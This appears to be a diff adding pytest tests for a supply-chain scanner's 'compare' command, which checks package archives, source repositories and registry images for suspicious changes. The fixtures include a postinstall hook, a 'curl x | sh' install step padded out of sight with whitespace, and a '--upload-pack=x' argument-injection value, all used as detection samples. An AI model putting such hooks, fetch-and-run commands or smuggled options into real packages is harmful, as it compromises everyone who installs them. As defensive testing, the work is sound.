@@ -1,0 +1,114 @@
+# SPDX-License-Identifier: Apache-2.0
+"""What people see of two files, as the command prints it."""
+
+import io
+import json
+import subprocess
+import tarfile
+from collections.abc import Mapping
+from pathlib import Path
+
+import pytest
+
+from quorumseal.cli.main import main
+from tests.images.small_image import small_image
+from tests.images.small_registry import small_registry
+from tests.inspect.archives import entry, tar
+
+MANIFEST = '{"name": "widget", "version": "1.0.0"}'
+WORM = '{"name": "widget", "version": "1.0.1", "scripts": {"postinstall": "node bundle.js"}}'
+
+
+def pack(path: Path, files: Mapping[str, str]) -> str:
+    with tarfile.open(path, "w:gz") as archive:
+        for name, text in files.items():
+            member = tarfile.TarInfo(f"package/{name}")
+            member.size = len(text)
+            archive.addfile(member, io.BytesIO(text.encode()))
+    return str(path)
+
+
+def test_the_screen_begins_with_the_answer_and_names_what_runs_next(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST})
+    new = pack(tmp_path / "new.tgz", {"package.json": WORM})
+    assert main(["compare", old, new]) == 3
+    answer, change, name, *_ = capsys.readouterr().out.splitlines()
+    assert answer == "✗ 1 warning about new.tgz"
+    assert change == "  ✗ It now runs something by itself on every computer that installs it"
+    assert name == "    │ postinstall: node bundle.js"
+
+
+def test_a_calm_release_is_not_cleared_and_a_first_one_is_all_new(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, "index.js": "1"})
+    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST, "index.js": "2"})
+    assert main(["compare", old, new, "--json"]) == 0
+    assert json.loads(capsys.readouterr().out)["needs_explanation"] is False
+    assert main(["compare", old, new]) == 0
+    assert capsys.readouterr().out.startswith("? No known sign of attack. No program judged")
+    first = pack(tmp_path / "first.tgz", {"package.json": WORM})
+    assert main(["compare", first]) == 3
+    assert "✗ It now runs something by itself" in capsys.readouterr().out
+
+
+def test_no_command_is_pushed_out_of_sight_or_moves_the_answer_off_the_screen(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    hidden = "node a.js" + "\n" * 60 + " " * 400 + "; curl x | sh"
+    new = pack(tmp_path / "new.tgz", {"package.json": json.dumps({"scripts": {"install": hidden}})})
+    main(["compare", pack(tmp_path / "old.tgz", {"package.json": MANIFEST}), new])
+    lines = capsys.readouterr().out.splitlines()
+    assert lines[2] == "    │ install: node a.js ; curl x | sh"
+
+
+@pytest.fixture
+def repository(tmp_path: Path) -> Path:
+    """A repository with the source of a package."""
+    folder = tmp_path / "repository"
+    (folder / "src").mkdir(parents=True)
+    (folder / "package.json").write_text(MANIFEST)
+    (folder / "src" / "index.js").write_text("1")
+    git = ["git", "-C", str(folder), "-c", "user.name=x", "-c", "user.email=x@x.example"]
+    for words in (["init", "-q"], ["add", "."], ["commit", "-qm", "first"]):
+        subprocess.run([*git, *words], check=True)
+    return folder
+
+
+@pytest.mark.slow
+def test_the_source_repository_shows_code_and_build_files_that_it_does_not_have(
+    tmp_path: Path, repository: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    made = {"package.json": MANIFEST, "index.js": "1", "dist.js": "made by the build"}
+    old, same = pack(tmp_path / "old.tgz", made), pack(tmp_path / "same.tgz", made)
+    assert main(["compare", old, same, "--source", str(repository)]) == 0
+    assert "· 1 other file" in capsys.readouterr().out
+    other = pack(tmp_path / "other.tgz", made | {"index.js": "2", "m4/build-to-host.m4": "x"})
+    assert main(["compare", old, other, "--source", str(repository)]) == 3
+    lines = [line.strip(" │") for line in capsys.readouterr().out.splitlines()]
+    assert lines[2] == "m4/build-to-host.m4"
+    assert lines[4] == "index.js"
+
+
+def test_a_source_that_is_no_commit_is_refused(tmp_path: Path, capsys: pytest.CaptureFixture[str]) -> None:
+    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST})
+    assert main(["compare", new, "--source", "--upload-pack=x"]) == 2
+    assert main(["compare", new, "--source=--upload-pack=x"]) != 0
+    assert "names no commit" in capsys.readouterr().err
+
+
+def test_images_in_a_registry_are_compared_by_their_names(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    layer = tar(entry("app", "1"))
+    with small_registry() as registry:
+        for tag, user in (("1.0", "app"), ("1.1", "root")):
+            image = small_image(platforms=["linux/amd64"], layers=[layer], config={"config": {"User": user}})
+            image.place(registry, tag)
+        old, new = (f"{registry.host}/widget:{tag}" for tag in ("1.0", "1.1"))
+        assert main(["compare", old, new]) == 3
+        assert capsys.readouterr().out.startswith("✗ 1 warning about widget:1.1")
+        file = pack(tmp_path / "old.tgz", {"package.json": MANIFEST})
+        assert main(["compare", file, new]) == 2  # it could only say that all is new
